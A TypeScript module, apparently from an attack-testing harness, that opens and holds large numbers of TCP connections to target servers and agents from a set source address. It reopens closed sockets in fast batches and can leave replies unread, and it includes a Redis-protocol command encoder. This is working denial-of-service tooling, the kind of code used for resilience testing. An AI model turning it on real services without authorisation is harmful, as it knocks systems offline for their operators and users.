import { createConnection, type Socket } from 'node:net'
import { setTimeout as pause } from 'node:timers/promises'

export interface AttackTarget {
  /** Server addresses, master first. */
  readonly servers: readonly string[]
  /** Hostnames of enrolled agents. */
  readonly agents: readonly string[]
  /** The attacker's source address. */
  readonly from: string
  readonly ms: number
}

/** A connection rate that an ordinary host can sustain. */
const CONNECT_BATCH_SIZE = 500
const CONNECT_INTERVAL_MS = 20

/** Encodes a command in RESP. */
export function encodeCommand(...args: readonly string[]): string {
  return `*${args.length}\r\n${args.map((arg) => `$${Buffer.byteLength(arg)}\r\n${arg}\r\n`).join('')}`
}

/** The sockets of one attack. Socket errors are expected and ignored. */
export class AttackSockets {
  private readonly all = new Set<Socket>()
  private readonly ready = new Set<Socket>()
  private readonly target: AttackTarget
  private readonly deadline: number
  /** Connections opened, and those of them that the server closed. */
  opened = 0
  ended = 0

  constructor(target: AttackTarget) {
    this.target = target
    this.deadline = performance.now() + target.ms
  }

  get isExpired(): boolean {
    return performance.now() >= this.deadline
  }

  /** @param read true to read and discard replies, false to leave them unread */
  open(host: string, port: number, read: boolean, onReady: (socket: Socket) => void): void {
    const socket = createConnection({ host, port, localAddress: this.target.from })
    this.opened += 1
    this.all.add(socket)
    if (read) socket.resume()
    else socket.pause()
    socket.on('error', () => {})
    socket.once('close', () => {
      this.ready.delete(socket)
      if (this.all.delete(socket)) this.ended += 1
    })
    socket.once('connect', () => {
      onReady(socket)
      this.ready.add(socket)
    })
  }

  /** Keeps `count` connections to each endpoint open until the deadline, reopening closed ones. */
  async hold(
    endpoints: readonly { readonly host: string; readonly port: number }[],
    count: number,
    read: boolean,
    onReady: (socket: Socket) => void = () => {},
  ): Promise<void> {
    while (!this.isExpired) {
      let budget = CONNECT_BATCH_SIZE
      const wanted = count * endpoints.length
      while (budget > 0 && this.all.size < wanted) {
        const { host, port } = endpoints[this.opened % endpoints.length]!
        this.open(host, port, read, onReady)
        budget -= 1
      }
      await pause(CONNECT_INTERVAL_MS)
    }
  }

  /** Open sockets whose `onReady` callback has run. */
  get connected(): Iterable<Socket> {
    return this.ready
  }

  close(): void {
    const all = [...this.all]
    this.all.clear()
    this.ready.clear()
    for (const socket of all) socket.destroy()
  }
}
